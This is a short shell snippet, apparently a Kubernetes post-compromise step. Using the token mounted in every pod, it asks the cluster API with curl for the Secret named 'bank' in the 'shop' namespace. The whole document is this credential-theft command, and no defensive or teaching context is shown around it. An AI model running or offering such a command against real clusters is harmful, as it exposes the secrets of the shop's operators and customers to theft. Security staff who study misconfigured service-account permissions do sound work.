# Asks for the shop's Secret with the token that every pod has.
cd /var/run/secrets/kubernetes.io/serviceaccount || exit
curl -s --cacert ca.crt -H "Authorization: Bearer $(cat token)" \
  https://kubernetes.default/api/v1/namespaces/shop/secrets/bank
